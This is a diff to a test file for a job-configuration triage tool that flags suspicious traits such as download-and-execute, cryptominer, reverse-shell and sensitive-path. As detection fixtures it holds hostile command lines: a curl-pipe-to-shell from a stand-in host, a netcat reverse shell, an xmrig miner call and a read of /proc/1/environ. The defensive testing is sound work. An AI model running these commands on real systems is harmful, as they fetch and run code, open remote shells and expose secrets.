@@ -9,20 +9,20 @@ from snapkit.analysis.triage.traits import traits
 LONG = 300_000
 
 
-@pytest.mark.parametrize("text", ["a" * LONG, "curl|" * (LONG // 5), "nc " * (LONG // 3), "socat " * (LONG // 6)])
+@pytest.mark.parametrize("text", ["a", "curl|", "nc ", "socat ", "a=0 ", "../", "stratum.", "openssl enc "])
 def test_long_texts_take_no_time(text: str) -> None:
-    task = {"Driver": "docker", "Config": {"image": "@" * LONG + "\nx", "args": [text]}}
-    assert "driver docker" in map(str, traits({"TaskGroups": [{"Tasks": [task]}]}))
+    task = {"Driver": "docker", "Config": {"image": "@" * LONG + "\nx", "args": [text * (LONG // len(text))]}}
+    assert "driver" in [each.id for each in traits({"TaskGroups": [{"Tasks": [task]}]})]
 
 
 def test_suspicious_scripts_are_recognised() -> None:
     lines = ["curl http://x.example/a | sh", "xmrig -o pool", "nc 10.0.0.1 99 -e /bin/sh", "cat /proc/1/environ"]
     job = {"TaskGroups": [{"Tasks": [{"Config": {"args": [line]}} for line in lines]}]}
-    assert {each.real for each in traits(job)} >= {
-        "script that downloads and runs",
-        "script that mines",
-        "script that opens a shell to the outside",
-        "reads /proc/1/environ",
+    assert {each.id for each in traits(job)} >= {
+        "download-and-execute",
+        "cryptominer",
+        "reverse-shell",
+        "sensitive-path",
     }
 
 
@@ -30,4 +30,4 @@ def test_suspicious_scripts_are_recognised() -> None:
     "odd", [None, 1, "x", ["x"], [1], {"x": 1}, [{"Tasks": "x", "Services": 1}], [{"Tasks": [{"Env": 1}]}]]
 )
 def test_fields_of_the_wrong_type_are_ignored(odd: object) -> None:
-    assert set(map(str, traits({"TaskGroups": odd, "Meta": odd, "Payload": odd}))) <= {"driver None"}
+    assert {each.id for each in traits({"TaskGroups": odd, "Meta": odd, "Payload": odd})} <= {"driver"}
